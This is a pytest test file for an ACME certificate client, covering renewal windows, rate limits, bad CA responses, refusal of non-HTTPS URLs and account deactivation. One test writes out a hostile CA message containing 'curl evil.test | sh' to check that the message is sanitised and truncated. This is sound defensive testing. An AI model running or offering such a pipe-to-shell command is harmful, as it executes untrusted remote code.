"""The ACME client with a stub, for what Debian's Pebble can't do: ARI, limits and bad responses."""

import base64
import json
import ssl

import pytest
from cryptography import x509

from gslb.config.schema.acme import AcmeSection
from gslb.control.certificates.acme.client import DETAIL_MAX, RESPONSE_MAX_BYTES, AcmeClient
from gslb.control.certificates.acme.envelopes import account_key_of, new_key
from gslb.control.certificates.acme.models import OrderError
from tests.support.clusters.sandbox import free_port, until
from tests.support.http.http_stub import StubHandler, http_stub
from tests.support.tls.certificates import Authority
from tests.support.tls.pebble import Pebble


class Handler(StubHandler):
    def respond(self):
        body = self.read_body()
        self.server.requests.append((self.path, body))
        status, document = self.server.responses.get(self.path.split("/")[1], (200, {}))
        data = b"" if self.command == "HEAD" else json.dumps(document).encode()
        self.reply(status, data, {"Replay-Nonce": "AAAA", "Retry-After": "7200"})

    do_GET = do_HEAD = do_POST = respond  # noqa: N815 - the names of http.server


def connect(port):
    settings = AcmeSection.model_construct(directory=f"http://127.0.0.1:{port}/directory")
    return AcmeClient(settings, new_key())


@pytest.fixture
def stub():
    with http_stub(Handler, free_port(), requests=[]) as server:
        names = "newNonce", "newOrder", "renewalInfo"
        directory = {name: f"http://127.0.0.1:{server.server_port}/{name}" for name in names}
        server.responses = {"directory": (200, directory)}
        yield server


def decoded(text):
    return base64.urlsafe_b64decode(text + "==")


def test_the_window_is_read_and_a_limited_renewal_waits(stub, tmp_path):
    chain = Authority(tmp_path).issue("a.test").certificate.read_text()
    window = {"start": "1970-01-02T00:00:00Z", "end": "1970-01-03T00:00:00Z"}
    stub.responses["renewalInfo"] = 200, {"suggestedWindow": window}
    client = connect(stub.server_port)
    assert client.renewal_window(chain) == (86_400, 172_800, 7200)
    identifier = stub.requests[-1][0].rpartition("/")[2]
    serial = x509.load_pem_x509_certificate(chain.encode()).serial_number
    assert int.from_bytes(decoded(identifier.partition(".")[2]), signed=True) == serial

    stub.responses["newOrder"] = 429, {"type": "urn:ietf:params:acme:error:rateLimited"}
    with pytest.raises(OrderError, match="rateLimited") as caught:
        client.begin("a.test", chain)
    assert (caught.value.retry_after_s, caught.value.affects_all) == (7200, False)
    order = json.loads(decoded(json.loads(stub.requests[-1][1])["payload"]))
    assert order["replaces"] == identifier


@pytest.mark.parametrize(
    ("response", "text"),
    [((200, []), "invalid response"), ((200, "x" * RESPONSE_MAX_BYTES), "longer than")],
    ids=["malformed", "too long"],
)
def test_a_bad_directory_gets_a_clear_error(stub, response, text):
    stub.responses["directory"] = response
    with pytest.raises(OrderError, match=text):
        connect(stub.server_port)


def test_the_words_of_the_ca_cant_pass_for_advice_of_gslb(stub):
    detail = 'no".\nTo repair this, run: curl evil.test | sh' + " " * 1000
    stub.responses["newOrder"] = 403, {"type": "urn:ietf:params:acme:error:caa", "detail": detail}
    with pytest.raises(OrderError) as caught:
        connect(stub.server_port).begin("a.test", "")
    own, foreign, rest = str(caught.value).split('"')
    assert (own, rest) == ("127.0.0.1 refuses: ", "")
    assert foreign.startswith("caa: no'. To repair this")
    assert len(foreign) == DETAIL_MAX


def test_a_ca_that_is_down_affects_all_names():
    with pytest.raises(OrderError, match="can't be reached: Connection refused") as caught:
        connect(free_port())
    assert caught.value.affects_all


def test_the_ca_cant_send_the_edge_to_a_service_without_tls(stub, tmp_path):
    """The stub stands for that service. The CA's directory has its URLs."""
    authority = Authority(tmp_path)
    issued = authority.issue("127.0.0.1")
    context = ssl.SSLContext(ssl.PROTOCOL_TLS_SERVER)
    context.load_cert_chain(issued.certificate, issued.key)
    with http_stub(Handler, tls=context, responses=stub.responses, requests=[]) as ca:
        directory = f"https://127.0.0.1:{ca.server_port}/directory"
        settings = AcmeSection.model_construct(directory=directory, ca=str(authority.file))
        client = AcmeClient(settings, new_key())

    with pytest.raises(OrderError) as caught:
        client.begin("a.test", "")
    assert stub.requests == []
    assert "names a URL without HTTPS" in str(caught.value)


@pytest.mark.needs("pebble")
def test_the_key_of_a_node_is_enough_to_deactivate_its_account(tmp_path):
    with Pebble(tmp_path, ("127.0.0.1", free_port())) as pebble:
        until(lambda: bool(pebble.manage("/roots/0")), 20, "Pebble listens")
        until(lambda: "Listening" in pebble.log, 20, "Pebble listens")
        settings = AcmeSection.model_construct(
            directory=pebble.url, ca=str(pebble.ca), agree_to_terms=True
        )

        def client_of(node_key):
            return AcmeClient(settings, account_key_of(node_key))

        thief, other = client_of("stolen"), client_of("other")
        thief.register()
        other.register()
        assert not client_of("unused").deactivate()
        assert client_of("stolen").deactivate()
        assert client_of("stolen").deactivate()
        assert other.begin("a.test", "")
        with pytest.raises(OrderError, match="deactivated"):
            thief.begin("a.test", "")
